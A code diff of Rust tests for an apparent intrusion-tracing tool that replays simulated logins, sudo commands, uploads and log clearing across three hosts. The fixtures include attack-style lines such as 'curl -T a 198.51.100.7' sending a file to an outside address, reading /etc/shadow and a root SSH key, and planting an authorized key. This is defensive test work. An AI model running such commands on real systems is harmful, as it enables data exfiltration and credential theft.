@@ -1,10 +1,13 @@
 //! Small fleets whose hosts answer from lists of rows.
 
+#[path = "../../values/tests/examples/mod.rs"]
+mod examples;
+
 use std::collections::BTreeMap;
 
 use catalogue::Json;
 use catalogue::table::Row;
-use catalogue::table::timeline::{Record, STATE_KINDS};
+use catalogue::table::timeline::{Columns, EventKind};
 use catalogue::trace::{Certainty, Question, Verdict};
 
 use super::*;
@@ -17,7 +20,7 @@ const ADDRESSES: [(&str, &str); 3] = [("web", "10.0.0.11"), ("app", "10.0.0.12")
 
 #[derive(Default)]
 struct Site {
-    rows: Vec<(&'static str, Record)>,
+    rows: Vec<(&'static str, Columns)>,
     offline: Option<&'static str>,
     /// How far the clock of a host is ahead.
     clocks: BTreeMap<&'static str, i64>,
@@ -30,7 +33,7 @@ impl Site {
     fn new() -> Site {
         let mut site = Site::default();
         for (host, _) in ADDRESSES {
-            site.add(host, -20 * 86_400, "source", "", "journal");
+            site.add(host, -20 * 86_400, EventKind::Source, "", "journal");
             for day in 1..=10 {
                 site.login(host, (-day * 86_400, -day * 86_400 + 60), "ann", LAPTOP, "ann");
             }
@@ -42,14 +45,14 @@ impl Site {
         &mut self,
         host: &'static str,
         second: i64,
-        kind: &'static str,
+        kind: EventKind,
         user: &str,
         text: &str,
-    ) -> &mut Record {
+    ) -> &mut Columns {
         let named = text.split([' ', '/', '@']).filter(|word| {
             word.parse::<std::net::IpAddr>().is_ok() || ADDRESSES.iter().any(|(host, _)| host == word)
         });
-        let row = Record {
+        let row = Columns {
             kind,
             time_ms: ALERT_MS + second * SECOND,
             user: Some(user.to_owned()).filter(|user| !user.is_empty()),
@@ -57,11 +60,11 @@ impl Site {
             path: text
                 .starts_with('/')
                 .then(|| text.to_owned())
-                .filter(|_| kind.contains("file")),
+                .filter(|_| kind.is_file_activity() || kind == EventKind::SecretFile),
             mentions: Some(named.map(str::to_owned).collect()),
             source: format!("/log/{kind}"),
             line: Some(self.rows.len() as u32),
-            ..Record::default()
+            ..Columns::default()
         };
         self.rows.push((host, row));
         &mut self.rows.last_mut().unwrap().1
@@ -77,7 +80,7 @@ impl Site {
         key: &str,
     ) -> String {
         let (session, fingerprint) = (self.rows.len().to_string(), format!("SHA256:{key}"));
-        let row = self.add(host, from, "login", user, "publickey");
+        let row = self.add(host, from, EventKind::Login, user, "publickey");
         row.mentions = Some(vec![address.to_owned(), fingerprint.clone()]);
         (row.remote_address, row.fingerprint) = (Some(address.to_owned()), Some(fingerprint));
         (row.session, row.tty) = (Some(session.clone()), Some(format!("pts/{session}")));
@@ -92,20 +95,20 @@ impl Site {
         user: &str,
         session: &str,
         command: &str,
-    ) -> &mut Record {
-        let row = self.add(host, second, "sudo", user, command);
+    ) -> &mut Columns {
+        let row = self.add(host, second, EventKind::Sudo, user, command);
         (row.session, row.target) = (Some(session.to_owned()), Some("root".to_owned()));
         row
     }
 
     fn history(&mut self, host: &'static str, written: i64, user: &str, lines: &[&str]) {
         for line in lines {
-            self.add(host, written, "history", user, line).untimed = Some(true);
+            self.add(host, written, EventKind::History, user, line).untimed = Some(true);
         }
     }
 
     fn request(&mut self, second: i64, address: &str, text: &str) {
-        let row = self.add("web", second, "request", "", text);
+        let row = self.add("web", second, EventKind::Request, "", text);
         row.mentions = Some(vec![address.to_owned()]);
         (row.remote_address, row.status) = (Some(address.to_owned()), Some("200".to_owned()));
     }
@@ -114,24 +117,24 @@ impl Site {
         let offset_ms = self.clocks.get(host).copied().unwrap_or(0);
         let time = |text: &str| text.parse::<jiff::Timestamp>().unwrap().as_millisecond();
         let (since_ms, before_ms) = (time(&question.changed_since), time(&question.changed_before));
-        let clock = Record {
-            kind: "clock",
+        let clock = Columns {
+            kind: EventKind::Clock,
             time_ms: ALERT_MS + HOUR,
-            ..Record::default()
+            ..Columns::default()
         };
         let own = self
             .rows
             .iter()
             .filter(|(owner, _)| *owner == host)
             .map(|(_, row)| row);
-        let shifted = own.chain([&clock]).map(|row| Record {
+        let shifted = own.chain([&clock]).map(|row| Columns {
             time_ms: row.time_ms + offset_ms,
             ended_ms: row.ended_ms.map(|ended_ms| ended_ms + offset_ms),
             ..row.clone()
         });
         let rows = shifted.filter(|row| {
             let is_in_time = row.ended_ms.unwrap_or(row.time_ms) >= since_ms && row.time_ms < before_ms;
-            (is_in_time || row.kind == "source" || STATE_KINDS.contains(&row.kind))
+            (is_in_time || row.kind == EventKind::Source || row.kind.is_state())
                 && (question.equals.iter()).all(|(column, values)| {
                     values.iter().any(|value| row.has(column, &value.as_str().into()))
                 })
@@ -141,7 +144,7 @@ impl Site {
             rows: if self.offline == Some(host) {
                 Err("expired".to_owned())
             } else {
-                Ok(rows.collect())
+                Ok(rows.map(Into::into).collect())
             },
             gaps: Vec::new(),
             period_ms: Some((clock.time_ms, clock.time_ms)),
@@ -199,9 +202,15 @@ impl Site {
         site.sudo("web", -400, "ann", &first, "/usr/bin/ssh backup@db");
         let second = site.login("db", (-399, 30), "backup", "10.0.0.11", "backup");
         site.sudo("db", -1, "backup", &second, "/usr/bin/curl -T a 198.51.100.7");
-        let key = site.add("web", -86_400, "secret_file", "root", "/root/.ssh/id_ed25519");
+        let key = site.add(
+            "web",
+            -86_400,
+            EventKind::SecretFile,
+            "root",
+            "/root/.ssh/id_ed25519",
+        );
         key.fingerprint = Some("SHA256:backup".to_owned());
-        let opened = site.add("db", -86_400, "authorized_key", "backup", "");
+        let opened = site.add("db", -86_400, EventKind::AuthorizedKey, "backup", "");
         (opened.fingerprint, opened.mentions) = (
             Some("SHA256:backup".to_owned()),
             Some(vec!["SHA256:backup".to_owned()]),
@@ -236,7 +245,7 @@ fn trace_tells_the_audited_commands_that_no_other_step_explains() {
         (5, 6, "ann", "cc a.c"),
         (5, 7, "ann", "/tmp/a"),
     ] {
-        let row = site.add("web", -5, "command", user, text);
+        let row = site.add("web", -5, EventKind::Command, user, text);
         (row.parent, row.pid, row.session) = (Some(parent), Some(pid), Some(session.clone()));
         row.path = text.starts_with('/').then(|| text.to_owned());
     }
@@ -340,9 +349,21 @@ fn trace_explains_an_admin_only_from_a_usual_address() {
 fn trace_follows_a_hop_back_to_the_request_that_made_it() {
     let mut site = Site::new();
     site.request(-300, "198.51.100.20", "PUT /uploads/photo.jpg");
-    site.add("web", -300, "file_created", "www-data", "/srv/uploads/photo.jpg");
+    site.add(
+        "web",
+        -300,
+        EventKind::FileCreated,
+        "www-data",
+        "/srv/uploads/photo.jpg",
+    );
     site.request(-299, STRANGER, "PUT /uploads/a.php");
-    site.add("web", -299, "file_created", "www-data", "/srv/uploads/a.php");
+    site.add(
+        "web",
+        -299,
+        EventKind::FileCreated,
+        "www-data",
+        "/srv/uploads/a.php",
+    );
     site.request(-100, "198.51.100.20", "GET /index.php");
     site.request(-100, STRANGER, "GET /uploads/a.php");
     let session = site.login("db", (-100, 30), "deploy", "10.0.0.11", "deploy");
@@ -443,7 +464,7 @@ fn erased_login_is_restored_from_the_host_that_it_came_from() {
     site.history("web", 60, "ann", &["ssh app", "exit"]);
     let session = site.login("db", (-300, 10), "ann", "10.0.0.12", "ann");
     site.sudo("db", -1, "ann", &session, "/usr/bin/curl -T a 198.51.100.7");
-    site.add("app", 30, "log_cleared", "", "the journal begins here");
+    site.add("app", 30, EventKind::LogCleared, "", "the journal begins here");
     let traced = site.trace("db", "198.51.100.7");
     assert_eq!(
         outcome(&traced),
@@ -464,11 +485,11 @@ fn erased_login_is_restored_from_the_host_that_it_came_from() {
 fn timer_that_has_added_the_key_of_a_stranger_is_the_entry() {
     let mut site = Site::new();
     for second in [-2 * 86_400, -86_400, -900] {
-        site.add("db", second, "service", "", "rates.service");
+        site.add("db", second, EventKind::Service, "", "rates.service");
     }
     let path = "/root/.ssh/authorized_keys";
-    site.add("db", -900, "file_changed", "root", path);
-    let key = site.add("db", -900, "authorized_key", "root", "");
+    site.add("db", -900, EventKind::FileChanged, "root", path);
+    let key = site.add("db", -900, EventKind::AuthorizedKey, "root", "");
     (key.fingerprint, key.path) = (Some("SHA256:new".to_owned()), Some(path.to_owned()));
     let session = site.login("db", (-60, 60), "root", STRANGER, "new");
     site.sudo("db", -1, "root", &session, "/usr/bin/curl -T a 198.51.100.7");
@@ -516,8 +537,8 @@ fn process_of_a_unit_leads_to_the_stranger_who_wrote_it_but_is_not_explained_by_
         let session = site.login("db", (-600, -500), "ann", address, "ann");
         site.sudo("db", -590, "ann", &session, "/usr/bin/cat /etc/shadow");
         site.sudo("db", -580, "ann", &session, &format!("/usr/bin/tee {unit}"));
-        site.add("db", -580, "file_created", "root", unit);
-        let process = site.add("db", -100, "process", "root", "/usr/bin/sleep 9999");
+        site.add("db", -580, EventKind::FileCreated, "root", unit);
+        let process = site.add("db", -100, EventKind::Process, "root", "/usr/bin/sleep 9999");
         (process.pid, process.service) = (Some(409), Some("netmon.service".to_owned()));
         let lead = Lead {
             host: Some("db".to_owned()),
@@ -532,7 +553,7 @@ fn process_of_a_unit_leads_to_the_stranger_who_wrote_it_but_is_not_explained_by_
 fn password_that_su_has_asked_for_is_a_used_credential() {
     let mut site = Site::new();
     let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
-    site.sudo("db", -50, "ann", &session, "su root").kind = "su";
+    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
     let credentials = site.trace("db", STRANGER).credentials;
     assert!(
         credentials.iter().any(|one| one.place == "the password of root"),
@@ -574,7 +595,8 @@ fn a_shell_of_root_is_followed_with_text_logs_alone() {
     site.rows.last_mut().unwrap().1.tty = None;
     let shell = site.sudo("web", -500, "ann", "", "/bin/su -");
     (shell.session, shell.tty) = (None, Some("pts/0".to_owned()));
-    site.add("web", -400, "account", "", "new user: name=svc").target = Some("svc".to_owned());
+    site.add("web", -400, EventKind::Account, "", "new user: name=svc")
+        .target = Some("svc".to_owned());
     let steps = site.trace("web", STRANGER).steps;
     assert!(
         steps.iter().any(|step| step.record.contains("name=svc")),
@@ -608,4 +630,38 @@ fn sudo_in_a_history_shows_root_as_inferred() {
         Vec::from_iter(traced.hosts_with_root(Certainty::Inferred)),
         ["web"]
     );
+}
+
+#[test]
+fn su_shows_root_whatever_the_wording_of_its_step() {
+    let mut site = Site::new();
+    let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
+    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
+    let mut traced = site.trace("db", STRANGER);
+    traced.steps.iter_mut().for_each(|step| step.record.clear());
+    assert_eq!(
+        Vec::from_iter(traced.hosts_with_root(Certainty::Recorded)),
+        ["db"]
+    );
+}
+
+#[test]
+fn trace_agrees_with_the_shared_examples() {
+    let mut site = Site::default();
+    for (address, kind) in examples::ADDRESSES {
+        assert_eq!(classify::is_public(address), kind.is_public(), "{address}");
+    }
+    for (name, is_script) in examples::UPLOADS {
+        let file = site.add("web", 0, EventKind::FileCreated, "www", &format!("/srv/{name}"));
+        assert_eq!(classify::is_odd_for_service(file), *is_script, "{name}");
+    }
+    for (name, is_shell) in examples::PROGRAMS {
+        let sudo = site.sudo("web", 0, "ann", "1", &format!("/bin/{name}"));
+        assert_eq!(classify::opens_shell(sudo), *is_shell, "{name}");
+    }
+    for (folder, is_temporary) in examples::FOLDERS {
+        let process = site.add("web", 0, EventKind::Process, "www", "a");
+        process.path = Some(format!("{folder}/a"));
+        assert_eq!(classify::is_odd_for_service(process), *is_temporary, "{folder}");
+    }
 }
